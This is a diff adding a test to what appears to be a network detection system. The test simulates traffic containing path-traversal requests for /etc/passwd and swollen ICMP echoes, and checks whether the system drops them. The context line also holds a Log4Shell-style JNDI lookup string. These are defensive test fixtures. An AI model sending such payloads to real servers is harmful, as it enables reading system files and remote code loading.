@@ -28,3 +28,31 @@ test.each(['{"path":"/../../../../etc/passwd"}', `{"agent":"\${jndi:ldap://a.exa
     expect(incidents.map(({ action }) => action)).toEqual(['rate_limit', 'none']);
   },
 );
+
+test.each([
+  [200, true],
+  [1, false],
+])('with exploit requests and %i swollen echoes, a drop is %s', async (swollen, isDropped) => {
+  const make = (scene: Scene): void => {
+    const call = (atS: number, port: number, text?: string): void => {
+      const line = talk(scene, { ...ENDS, port, atUs: scene.beganUs + atS * 1e6 });
+      line.open();
+      line.say('client', 500, text);
+      line.say('server', 200);
+      line.close('client');
+    };
+    for (let atS = 0; atS < 400; atS += 10) call(atS, 443);
+    for (let atS = 1; atS < 400; atS += 20)
+      call(atS, 80, 'GET /?a=../../../../etc/passwd HTTP/1.1\r\nHost: a\r\n\r\n');
+    for (let i = 0; i < swollen; i += 1) {
+      const ping = { protocol: 1, fromPort: 0, toPort: 0, timeUs: scene.beganUs + (200 + i) * 1e6 };
+      scene.packets.push(
+        { ...ping, from: ENDS.client, to: ENDS.server, icmpType: 8, payload: 80 },
+        { ...ping, from: ENDS.server, to: ENDS.client, icmpType: 0, payload: 900 },
+      );
+    }
+  };
+  const scenario = { name: 's', class: 'benign', views: { oneWay: false, v6: false }, make };
+  const { incidents } = await judgeVariant(scenario, 'development', 1, false);
+  expect(incidents.some(({ action }) => action === 'drop')).toBe(isDropped);
+});
